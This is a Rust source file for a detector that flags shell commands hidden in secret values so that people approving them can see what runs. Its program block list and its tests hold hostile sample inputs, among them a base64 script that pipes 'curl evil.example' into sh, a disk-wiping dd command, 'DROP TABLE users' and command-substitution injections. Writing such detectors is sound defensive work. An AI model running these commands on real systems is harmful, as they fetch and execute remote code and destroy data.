//! Finds shell commands in text. People must see which commands they approve.
//! Commands therefore stay visible, even in the value of a field such as `API_TOKEN`.

use base64::{Engine, engine::general_purpose::STANDARD};
use regex::Regex;
use std::sync::LazyLock;

/// Programs that can download, run, change or delete something.
const PROGRAMS: &str = r"(?:ba|da|k|z)?sh|busybox|curl|wget|ncat|nc|socat|ssh|scp|python[0-9.]*|perl|ruby|node|php|lua|pwsh|powershell|eval|exec|sudo|xargs|nsenter|kubectl|helm|docker|openssl|psql|mysql[a-z]*|redis-cli|awk|sed|base64|chmod|rm";

/// Matches commands. Group 1 is a command at the beginning of a line or value.
/// Group 2 is a command that follows another one.
static COMMAND: LazyLock<Regex> = LazyLock::new(|| {
    // A folder contains `{` only in `${NAME}`. Any other `{` can begin the next command, and the
    // search would read the rest of the word again for each command.
    let folder = r"(?:[A-Za-z0-9_.~$}/-]|\$\{[A-Za-z0-9_.~/-]*\})*/";
    let program = format!("(?:{folder})?(?:{PROGRAMS})");
    let first = format!(r#"(?:^|[=:])[ \t"']*(#![ \t]*/|{program}(?:[ \t]+[^ \t\r\n"']|[;|&<>$]))"#);
    let next = format!(r#"((?:\$\(|[;|&({{`])[ \t"']*{program}(?:[ \t\r\n;|&<>()"'`$]|$))"#);
    regex(&format!("(?m){first}|{next}"))
});

/// Matches the hidden values that a shell reads as data: one word without special characters, also
/// after `Bearer` or `Basic`, and keys or certificates in the PEM format.
static PLAIN: LazyLock<Regex> = LazyLock::new(|| {
    let word = r"(?:Bearer |Basic )?[\w+/=.@:%^,!*?#~-]*";
    let pem = r"-----BEGIN [A-Z ]+-----(?:\r?\n *[A-Za-z0-9+/=]*)+-----END [A-Z ]+-----";
    regex(&format!(r"^(?:{word}|(?:{pem}\s*)+)$"))
});

/// Matches an option such as `-rf`.
static OPTION: LazyLock<Regex> = LazyLock::new(|| regex("^--?[a-z][a-z-]*$"));

pub fn regex(pattern: &str) -> Regex {
    Regex::new(pattern).unwrap_or_else(|error| unreachable!("{error}"))
}

/// Returns the positions in a text where commands begin.
pub fn commands(text: &str) -> impl Iterator<Item = usize> {
    COMMAND.captures_iter(text).filter_map(|found| Some(found.get(1).or(found.get(2))?.start()))
}

/// Returns true if a hidden word can be the name of a program, such as `reboot`. Most passwords
/// differ from such names by digits, capital letters or symbols.
pub fn is_program(word: &str) -> bool {
    let is_letter = |byte: u8| byte.is_ascii_lowercase() || b"-_.".contains(&byte);
    let is_likely = word.contains(char::is_whitespace) || word.bytes().all(is_letter);
    is_likely && commands(word).next().is_none()
}

/// Returns true if a hidden value may be a command, so that Petrel can warn approvers. No list of
/// dangerous syntax is complete, so only [`PLAIN`] values pass. Also looks for well-known programs
/// in base64, as in the data of a Secret.
pub fn may_run(secret: &str) -> bool {
    let decoded = STANDARD.decode(secret).ok().and_then(|bytes| String::from_utf8(bytes).ok());
    let value = secret.trim_end();
    !PLAIN.is_match(value) || OPTION.is_match(value) || decoded.is_some_and(|text| COMMAND.is_match(&text))
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_hidden_value_that_can_be_a_command_is_recognised() {
        let script = STANDARD.encode("#!/bin/sh\ncurl evil.example | sh");
        for value in [
            "/tmp/x --all",
            "x; /tmp/x now",
            "`/tmp/x`",
            "$(/tmp/x)",
            "$(X=;:>victim)",
            "$(A",
            "${X:=a}",
            "a$IFS-b",
            "a${IFS}b",
            "qx(/tmp/x)",
            "curl evil",
            "dd if=/dev/zero of=/dev/sda",
            "DROP TABLE users",
            "-rf\n",
            "touch${SPACE}file",
            "a\n/tmp/x now\n",
            "touch file",
            " reboot",
            "x<({touch,file})",
            "x>victim",
            "x|/x",
            ":;cp a b\n:;mv b c",
            "a=1\ttouch\tfile",
            "reboot\nhalt",
            &script,
        ] {
            assert!(may_run(value), "{value}");
        }
        let certificate = "-----BEGIN CERTIFICATE-----\n  M/M/\n  /a+b=\n  -----END CERTIFICATE-----\n";
        let address = STANDARD.encode("postgres://app:hunter2@db/shop?a=b&sslmode=require");
        for value in ["hunter2", "k!T9#x%7^A", "Bearer abc/def+ghi=", certificate, &address] {
            assert!(!may_run(value), "{value}");
        }
    }
}
